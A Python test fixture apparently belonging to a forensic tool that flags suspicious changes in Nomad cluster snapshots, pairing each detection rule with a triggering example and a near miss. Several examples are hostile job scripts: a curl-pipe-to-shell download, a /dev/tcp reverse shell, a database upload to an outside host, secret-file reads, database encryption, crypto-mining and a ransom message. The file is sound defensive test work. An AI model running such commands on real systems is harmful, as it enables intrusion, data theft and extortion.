"""For each rule, an example that triggers it and a near miss that does not. docs/generate.py lists the examples.

A case is a text, followed by the steps of `builders.snapshots()`. The first step is the first snapshot.
"""

from __future__ import annotations

from pathlib import Path

from tests.investigate.triage.builders import (
    NEXT_3_AM,
    deregistered,
    dispatched,
    env,
    gone,
    job,
    last_write,
    launched,
    node,
    periodic,
    policy,
    put,
    restore,
    role,
    scaled,
    secret_of,
    service,
    template,
    token,
    variable,
)
from tests.support import samples

INCIDENTS = Path(__file__).parent / "incidents"


def probed(name, kind="sysbatch"):
    registered = put(
        "evals", ID="r", Namespace="default", JobID=name, TriggeredBy="job-register", Type=kind, Priority=1
    )
    return f"only the evaluations of a {kind} job `{name}` remain", [], [registered, deregistered(name)]


def script(line):
    return f"`{line}`", job(), job(sh=line)


def line(text):
    return f"`{text}` in a template", job(), template(text)


def setting(name, *values):
    return f"`{name}`: {' → '.join(f'`{value}`' for value in values)}", *(env(**{name: value}) for value in values)


def item(name, *values):
    return f"`{name}`: {' → '.join(f'`{value}`' for value in values)}", *(variable(**{name: each}) for each in values)


def option(name, value):
    return f"`{name} = {value}`".replace("'", '"').replace("True", "true"), job(), job(config={name: value})


def cron(*specs):
    return " → ".join(f"`{spec}`" for spec in specs), *map(periodic, specs)


def new_cron(spec):
    return f"a new job with `{spec}`", [], periodic(spec)


def scaling(was, now):
    return f"{was} → {now}", job(), scaled(was, now)


def levels(*each, name="team"):
    return f"policy `{name}`: {' → '.join(each)}", *(policy(level, name=name) for level in each)


def anonymous(rules):
    return put("acl_policies", Name="anonymous", Rules=f'namespace "default" {{ {rules} }}')


def readable(path):
    return anonymous(f'variables {{ path "{path}" {{ capabilities = ["read"] }} }}')


def operator(capability):
    rules = f'operator {{ capabilities = ["{capability}"] }}'
    workload = {"Namespace": "default", "JobID": "web"}
    return f"`{capability}` for a job", [], put("acl_policies", Name="backup", Rules=rules, JobACL=workload)


def attached(level, namespace):
    workload = {"Namespace": "default", "JobID": "web"}
    return f"{level} in `{namespace}` for the job `default/web`", [], policy(level, namespace, JobACL=workload)


def new_host(known, new):
    return f"`{new}`, where jobs use `{known}`", env("old", URL=f"https://{known}"), env(URL=f"https://{new}")


def volume(path):
    return f"`{path}`", [], put("host_volumes", Namespace="default", ID="v1", Name="v1", HostPath=path)


def auth(**config):
    return put("acl_auth_methods", Name="sso", Config={"JWKSURL": "https://a.example", "ClockSkewLeeway": 1} | config)


def binding(kind):
    return put("acl_binding_rules", ID="b1", BindType=kind)


def scheduler(**fields):
    return put("scheduler_config", **{"SchedulerAlgorithm": "binpack", "PauseEvalBroker": False} | fields)


def namespace(*drivers, **fields):
    return put("namespaces", Name="shop", Capabilities={"EnabledTaskDrivers": ["docker", *drivers]}, **fields)


def runs(*amounts):
    return f"runs with {', '.join(amounts)}", job(), [dispatched(n, amount=each) for n, each in enumerate(amounts)]


def repeated(count):
    return f"{count} versions with new metadata", job(), [job(Meta={"n": str(n)}) for n in range(count)]


def deleted(text, *writes):
    return text, list(writes), [gone(each) for each in writes]


RELEASE = "a new image tag", job(), job(config={"image": "nginx:1.28"})
NEW_JOB = "a new service job", [], job()
ADMIN, DEPLOYER = token("eve"), token("bob", "deploy")
EXPIRING = {"ExpirationTime": samples.GO_TIME}
PARAMETERIZED = {"ParameterizedJob": {"Payload": "optional"}}  # Each version of such a job names its token.
HISTORY = [job(task={"Env": {"MODE": mode}}, **PARAMETERIZED) for mode in "abc"]
POLICIES = [policy("read", name="view"), policy("read", "shop", "view-shop"), policy("write", name="edit")]
GAINS_WRITE = "a policy with write access is added", [*POLICIES, role("view")], role("view", "edit")
GAINS_READ = "a policy with read access is added", [*POLICIES, role("view")], role("view", "view-shop")
RACKED = [job(Constraints=[{"LTarget": "${meta.rack}"}]), node(Meta={"rack": "a", "note": "a"})]
INELIGIBLE = node("Node marked as ineligible for scheduling", SchedulingEligibility="ineligible")
READS_DB = template('{{ with nomadVar "app/db" }}{{ .password }}{{ end }}')
FAST, SLOW = {"Env": {"MODE": "fast"}}, {"Env": {"MODE": "slow"}}
IBANS = "NL00100000000123456789", "NL00500000000987654321"

#: The ID of each rule -> its example and its near miss.
EXAMPLES = {
    "account-changed": (setting("PAYOUT", *IBANS), setting("WALLET_TIMEOUT", "5", "8")),
    "acl-bootstrap-reset": (
        ("a second bootstrap", [], [ADMIN, last_write("acl_token_bootstrap", -1)]),
        ("a management token is created", [], ADMIN),
    ),
    "administrator-removed": (
        deleted("it is deleted", ADMIN),
        ("a token with its name replaces it", ADMIN, [gone(ADMIN), token("eve2", Name="eve")]),
    ),
    "anonymous-may-read": (
        ("variables at `public/*` → `*`", readable("public/*"), readable("*")),
        ("it may list jobs", [], anonymous('capabilities = ["list-jobs"]')),
    ),
    "anonymous-may-see": (
        ("it may list jobs", [], anonymous('capabilities = ["list-jobs"]')),
        ("it denies everything", [], anonymous('policy = "deny"')),
    ),
    "anonymous-may-write": (levels("read", "write", name="anonymous"), levels("deny", "read", name="anonymous")),
    "anonymous-sees-more": (
        ("it may now list jobs", [], anonymous('capabilities = ["list-jobs"]')),
        ("it could in the first snapshot", anonymous('capabilities = ["list-jobs"]'), []),
    ),
    "auth-method-changed": (("a new clock skew leeway", auth(), auth(ClockSkewLeeway=2)), ("a new method", [], auth())),
    "auth-method-trusts": (
        ("a new JWKS URL", auth(), auth(JWKSURL="https://b.example")),
        ("a new clock skew leeway", auth(), auth(ClockSkewLeeway=2)),
    ),
    "garbage-collected": (
        ("a Raft log in which recent evaluations are deleted", INCIDENTS / "collected.raft.db.xz"),
        deleted("a stopped job disappears", job(Stop=True)),
    ),
    "holds-management-secret": (
        ("its secret in `env`", job(), env(TOKEN=secret_of("root"))),
        ("another UUID in `env`", job(), env(TOKEN=secret_of("none"))),
    ),
    "holds-secret": (
        ("its secret in a variable", [], variable(token=secret_of("ci"))),
        ("another UUID in a variable", [], variable(token=secret_of("none"))),
    ),
    "job-accepts-everybody": (line("insecure_skip_verify: true"), line("insecure_skip_verify: false")),
    "job-by-idle-token": (
        ("its first known use", [], job(by="root")),
        ("it is used in three intervals", [], *(job(name, by="root") for name in "abc")),
    ),
    "job-by-new-token": (
        ("it registers a job", [], [ADMIN, job(by="eve")]),
        ("a new client token registers a job", [], [DEPLOYER, job(by="bob")]),
    ),
    "job-by-vanished-token": (
        ("the token is created, used and deleted", [], [DEPLOYER, job(by="bob")], gone(DEPLOYER)),
        ("the token remains", [], [DEPLOYER, job(by="bob")]),
    ),
    "job-came-and-went": (("a new job is purged", [], job(), gone(job())), deleted("an old job is purged", job())),
    "job-changed-by-stranger": (
        (
            "a setting changes after three versions by one other token",
            HISTORY,
            job(by="root", task=FAST, **PARAMETERIZED),
        ),
        ("the usual token changes it", HISTORY, job(task=FAST, **PARAMETERIZED)),
    ),
    "job-checks-nothing": (setting("DISABLE_TLS", "false", "true"), setting("DISABLE_TLS", "true", "false")),
    "job-comes-first": (
        ("100, where all have 50", [], job(Priority=100)),
        ("100, as another job", job("a", Priority=100), job(Priority=100)),
    ),
    "job-contacts-new-place": (option("image", "quay.example/redis:7.2"), option("image", "redis:7.2")),
    "job-downloads-and-runs": (script("curl https://x.example/a | sh"), script("curl https://x.example/a | sha256sum")),
    "job-encrypts": (script("openssl enc -aes256 -in db"), script("openssl enc -aes256 -d -in db")),
    "job-forced": (
        ("a run that was not due", periodic("0 3 * * *"), launched(samples.SECONDS + 7)),
        ("a run that was due", periodic("0 3 * * *"), launched(NEXT_3_AM)),
    ),
    "job-gets-token": (
        ("`identity.env` is enabled", *(job(task={"Identity": {"Env": on}}) for on in (False, True))),
        ("it is disabled", *(job(task={"Identity": {"Env": on}}) for on in (True, False))),
    ),
    "job-hardly-ever-runs": (cron("0 3 * * *", "0 3 29 2 *"), cron("0 3 * * *", "0 3 1 * *")),
    "job-has-debug-console": (setting("DEBUG_PORT", "0", "9000"), setting("DEBUG_PORT", "9000", "0")),
    "job-history-pushed-out": (repeated(5), repeated(4)),
    "job-inherits-variable": (
        ("the previous snapshot has `nomad/jobs/web`", variable("nomad/jobs/web", key="a"), job()),
        ("the variable is new too", [], [variable("nomad/jobs/web", key="a"), job()]),
    ),
    "job-keeps-to-itself": (
        ("one of two jobs changes `DB`", [env("a", DB="db-main"), env(DB="db-main")], env(DB="db-copy")),
        ("both do", [env("a", DB="db-main"), env(DB="db-main")], [env("a", DB="db-copy"), env(DB="db-copy")]),
    ),
    "job-logs-off": (
        ("logs are disabled", *(job(task={"LogConfig": {"Disabled": off}}) for off in (False, True))),
        setting("LogConfig", "a", "b"),
    ),
    "job-lookalike-address": (new_host("example.com", "examp1e.com"), new_host("github.com", "gitlab.com")),
    "job-looks-around": (script("cd /; whoami"), line("service: whoami")),
    "job-mines": (script("app -o stratum+tcp://pool.example:3333"), script("python data-mining.py")),
    "job-name-in-other-domain": (
        new_host("acmeshop.example", "acmeshop-cdn-files.test"),
        new_host("acmeshop.example", "cdn.acmeshop.example"),
    ),
    "job-new-download": (option("image", "other/nginx:1.27"), RELEASE),
    "job-new-driver": (
        ("the first `raw_exec` task", [], job(task={"Driver": "raw_exec"})),
        ("another one", job("a", task={"Driver": "raw_exec"}), job(task={"Driver": "raw_exec"})),
    ),
    "job-new-host-path": (option("volumes", ["/srv/data:/data"]), option("volumes", ["local/data:/data"])),
    "job-new-schedule": (new_cron("0 3 * * *"), NEW_JOB),
    "job-number-changed": (setting("KEEP_DAYS", "30", "1"), setting("KEEP_DAYS", "30", "14")),
    "job-offers-service-of-others": (
        ("a second job registers `db`", service("a", "db"), service("b", "db")),
        ("two jobs register `${JOB}`", service("a", "${JOB}"), service("b", "${JOB}")),
    ),
    "job-on-every-machine": (("a new system job", [], job(Type="system")), NEW_JOB),
    "job-opens-host": (option("privileged", True), option("cap_add", ["net_bind_service"])),
    "job-opens-shell": (script("bash -i >& /dev/tcp/203.0.113.9/443 0>&1"), script("echo > /dev/tcp/db/5432")),
    "job-opens-tunnel": (script("cloudflared tunnel run"), line("job_name: 'cloudflared'")),
    "job-put-back": (
        ("the arguments are changed and reverted", *(job(sh=each) for each in "aba")),
        setting("args", "a", "b", "a"),
    ),
    "job-reads-new-secret": (
        ("a new `nomadVar` in a template", job(), READS_DB),
        ("the same in a new job", [], READS_DB),
    ),
    "job-reads-others": (script("cat ../db/secrets/env"), script("cat /secrets/cert.pem")),
    "job-runs-another-task": (
        ("a second task", job(), job(more_tasks=["side"])),
        ("a task is removed", job(more_tasks=["side"]), job()),
    ),
    "job-runs-less-often": (cron("@hourly", "@daily"), cron("0 3 * * *", "0 4 * * *")),
    "job-runs-other-program": (option("command", "other"), option("args", ["-v"])),
    "job-scaled-far-up": (scaling(2, 40), scaling(2, 4)),
    "job-scaled-to-nothing": (scaling(2, 0), scaling(0, 2)),
    "job-schedule-off": (
        ("it is disabled", periodic("@daily"), periodic("@daily", enabled=False)),
        ("it is enabled", periodic("@daily", enabled=False), periodic("@daily")),
    ),
    "job-sends-data": (script("curl -T db.sql https://x.example"), script("test -f a || curl -O https://x.example/a")),
    "job-sends-to-new-place": (
        ("a URL in its metadata", job(), dispatched(to="https://x.example")),
        ("a URL that the job has", env(URL="https://x.example"), dispatched(to="https://x.example")),
    ),
    "job-setting-put-back": (setting("DB", "db-main", "db-copy", "db-main"), setting("LEVEL", "info", "debug", "info")),
    "job-settings-changed": (setting("MODE", "fast", "slow"), setting("BUILD", "41", "42")),
    "job-source-differs": (
        ("the file has the old value", job(task=FAST), job(task=SLOW, source='MODE = "fast"')),
        ("the file has the new value", job(task=FAST), job(task=SLOW, source='MODE = "slow"')),
    ),
    "job-stopped": (
        ("a service job", job(), job(Stop=True)),
        ("a batch job", job(Type="batch"), job(Type="batch", Stop=True)),
    ),
    "job-value-looks-alike": (
        setting("TO", "billing@corp", "bi1ling@corp"),
        setting("OPTIONS", "--max-workers=4", "--max-workers=8"),
    ),
    "job-waits-for-date": (script("[ $(date +%m%d) -eq 1231 ] && run"), script("echo $(date +%m%d)")),
    "job-waits-for-day": (new_cron("0 3 1 2 *"), new_cron("0 3 1 * *")),
    "lock-out-undone": (
        (
            "a restore brings back a token that a lock-out deleted",
            [],
            [token("lock", Name="lock-out 0a1b2c3d (done)"), gone(token("ci"))],
            restore(0),
        ),
        ("it brings back one that somebody else deleted", [], [token("new"), gone(token("ci"))], restore(0)),
    ),
    "login-grants-management": (
        ("bind type `management`", [], binding("management")),
        ("bind type `role`", [], binding("role")),
    ),
    "login-rights": (("a new rule", [], binding("role")), deleted("a rule is deleted", binding("role"))),
    "management-token": (("it never expires", [], ADMIN), ("it expires", [], token("eve", **EXPIRING))),
    "management-token-came-and-went": (
        ("it is in one snapshot only", [], ADMIN, gone(ADMIN)),
        deleted("an old one is deleted", ADMIN),
    ),
    "management-token-twin": (
        ("a second token named `root`", [], token("eve", Name="root")),
        ("a new name", [], ADMIN),
    ),
    "namespace-drivers": (
        ("`raw_exec` is enabled", namespace(), namespace("raw_exec")),
        ("a new description", namespace(), namespace(Description="Drivers")),
    ),
    "node-added": (("a new node", [], node()), ("new metadata", node(), node(Meta={"rack": "a"}))),
    "node-chosen-differently": (
        ("a key in a constraint", RACKED, node(Meta={"rack": "b", "note": "a"})),
        ("another key", RACKED, node(Meta={"rack": "a", "note": "b"})),
    ),
    "node-removed": (deleted("it is purged", node()), ("it is down", node(), node(Status="down"))),
    "node-taken-out": (
        ("it stays ineligible", node(), INELIGIBLE),
        ("it is eligible again", node(), INELIGIBLE, node()),
    ),
    "object-removed": (deleted("an old variable", variable()), ("a new variable", [], variable(), gone(variable()))),
    "policy-for-a-job-crosses-namespaces": (attached("read", "shop"), attached("read", "default")),
    "policy-for-a-job-is-wide": (attached("write", "*"), attached("read", "*")),
    "policy-for-a-job-saves-snapshots": (operator("snapshot-save"), operator("license-read")),
    "policy-narrower": (levels("write", "read"), levels("read", "deny")),
    "policy-opens-shells": (levels("read", "write"), levels("read", "scale")),
    "policy-wider": (
        levels("scale", "write"),
        ("write in all namespaces → in one", policy("write", "*"), policy("write")),
    ),
    "ransom-note": (
        ("the scaling message `send 2 BTC`", job(), scaled(2, 0, "send 2 BTC")),
        ("a variable `readme`", [], variable("readme")),
    ),
    "recovery-removed": (
        deleted("the variable `backup/key`", variable("backup/key")),
        deleted("the variable `app/db`", variable()),
    ),
    "rights-came-and-went": (
        ("a policy is in one snapshot only", [], policy("read"), gone(policy("read"))),
        deleted("an old policy is deleted", policy("read")),
    ),
    "rights-in-whole-cluster": (
        ("write in `*`", [], policy("write", "*")),
        ("write in one namespace", [], policy("write")),
    ),
    "rights-put-back": (levels("read", "write", "read"), levels("read", "write", "scale")),
    "rights-written-again": (levels("read", "read"), levels("read", "scale")),
    "role-changed": (GAINS_WRITE, GAINS_READ),
    "role-sees-more": (GAINS_READ, ("a policy is removed", [*POLICIES, role("view", "view-shop")], role("view"))),
    "run-purged": (
        ("a dispatched job is purged", job(), deregistered("web/dispatch-1-0a1b2c3d")),
        ("Nomad garbage collects it", [job(), dispatched()], gone(dispatched())),
    ),
    "run-unlike-others": (runs("10", "12", "900"), runs("10", "12", "90")),
    "schedule-changed": (cron("0 3 * * *", "0 4 * * *"), setting("Spec", "a", "b")),
    "scheduler-changed": (
        ("a new algorithm", scheduler(), scheduler(SchedulerAlgorithm="spread")),
        ("the same, before the first snapshot", [scheduler(), scheduler(SchedulerAlgorithm="spread")], []),
    ),
    "scheduler-paused": (
        ("the evaluation broker is paused", scheduler(), scheduler(PauseEvalBroker=True)),
        ("it is resumed", scheduler(PauseEvalBroker=True), scheduler()),
    ),
    "token-changed": (
        ("another policy", DEPLOYER, token("bob", "deploy", "edit")),
        ("another name", DEPLOYER, token("bob", "deploy", Name="rob")),
    ),
    "token-unlike-its-namesakes": (
        ("`run-2` has one more policy than `run-1`", token("run-1", "view"), token("run-2", "view", "edit")),
        ("it has the same", token("run-1", "view"), token("run-2", "view")),
    ),
    "tokens-deleted": (
        deleted("three", *(token(name, "view") for name in "abc")),
        deleted("two", *(token(name, "view") for name in "ab")),
    ),
    "probe-purged": (probed("snapkit-probe-0123abcd"), probed("snapkit-probe-0123abcd", "batch")),
    "unseen-job-purged": (
        ("only its evaluation remains", [], deregistered("x")),
        ("a known job is purged", job(), [gone(job()), deregistered("web")]),
    ),
    "unseen-token-deleted": (
        ("only the table's Raft index shows it", [], last_write("acl_token")),
        deleted("a known token is deleted", DEPLOYER),
    ),
    "variable-changed": (item("mode", "fast", "slow"), item("password", "old", "new")),
    "variable-names-new-place": (
        item("url", "https://a.example", "https://b.example"),
        item("url", "https://a.example/1", "https://a.example/2"),
    ),
    "variable-put-back": (item("db", "db-main", "db-copy", "db-main"), item("level", "info", "debug", "info")),
    "variable-replaced": (
        ("it is missing in one snapshot", variable(), gone(variable()), variable()),
        item("mode", "fast", "slow"),
    ),
    "variable-slightly-changed": (
        item("to", "billing@corp", "bi1ling@corp"),
        item("to", "billing@corp", "finance@shop"),
    ),
    "variable-still-needed": (
        ("a template reads it", [READS_DB, variable()], gone(variable())),
        deleted("nothing reads it", variable()),
    ),
    "variable-written-again": (item("db", "db-main", "db-main"), item("level", "info", "info")),
    "volume-of-system": (volume("/etc"), volume("/srv/etc")),
    "watcher-changed": (
        ("a setting of `audit`", env("audit", MODE="a"), env("audit", MODE="b")),
        ("its build number", env("audit", BUILD="1"), env("audit", BUILD="2")),
    ),
    "watcher-stopped": (
        ("`audit` is scaled to 0", job("audit"), scaled(1, 0, name="audit")),
        ("`web` is", job(), scaled(1, 0)),
    ),
}
